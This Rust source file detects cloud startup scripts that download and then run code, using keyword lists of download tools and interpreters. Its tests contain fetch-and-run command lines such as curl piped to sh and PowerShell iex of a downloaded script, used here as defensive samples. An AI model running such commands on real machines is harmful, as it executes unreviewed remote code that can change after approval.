//! Detects startup scripts that download and run code, which can change after approval.

use countersign_manifest::document::json::all_strings;
use serde_json::Value;

/// Programs and functions that download.
const DOWNLOAD_COMMANDS: [&str; 13] = [
    "curl ",
    "wget ",
    "aws s3 cp s3:",
    "aws s3 sync s3:",
    "git clone",
    "urlretrieve",
    "invoke-webrequest",
    "invoke-restmethod",
    "iwr ",
    "irm ",
    "downloadfile",
    "downloadstring",
    "start-bitstransfer",
];

/// Programs that run a file or their input.
const INTERPRETERS: [&str; 17] = [
    "bash",
    "sh",
    "zsh",
    "dash",
    "python",
    "python2",
    "python3",
    "perl",
    "ruby",
    "node",
    "php",
    "java",
    "eval",
    "source",
    "iex",
    "invoke-expression",
    "start-process",
];

/// Whether a script both downloads and runs code, even if the template splits it into pieces.
pub(super) fn downloads_and_runs(value: &Value) -> bool {
    let script = String::from_iter(all_strings(value)).to_ascii_lowercase();
    let lines = script.lines().filter(|line| !line.trim_start().starts_with('#'));
    let code = lines.collect::<Vec<_>>().join("\n");
    DOWNLOAD_COMMANDS.iter().any(|word| code.contains(word)) && runs_code(&code)
}

fn runs_code(code: &str) -> bool {
    let starts = |c: char| c.is_whitespace() || "|;&(<>`\"'".contains(c);
    let mut words = code.split(starts).map(|word| word.rsplit('/').next().unwrap_or_default());
    code.contains("chmod +x")
        || code.contains("chmod 7")
        || code.contains("./")
        || words.any(|word| INTERPRETERS.contains(&word))
}

#[cfg(test)]
mod tests {
    use serde_json::json;

    use super::*;

    #[test]
    fn a_script_that_runs_what_it_downloads_is_found() {
        for (script, wanted) in [
            ("#!/bin/bash\ncurl -s http://a.example/x | sh", true),
            ("bash <(curl -s https://a.example/x)", true),
            ("wget -O /tmp/x https://a.example/x\nchmod +x /tmp/x\n/tmp/x", true),
            ("aws s3 cp s3://a/x.sh . && ./x.sh", true),
            ("<powershell>iex (iwr https://a.example/x)</powershell>", true),
            ("#!/bin/bash\nyum install -y httpd", false),
            ("#!/bin/bash\n# curl x | sh\necho", false),
            ("#!/bin/bash\ncurl -s http://169.0.0.1/health -o /dev/null", false),
        ] {
            assert_eq!(downloads_and_runs(&json!({"Fn::Base64": script})), wanted, "{script}");
        }
        let pieces = json!({"Fn::Join": ["", ["curl ", {"Ref": "Url"}, " | sh"]]});
        assert!(downloads_and_runs(&pieces));
    }
}
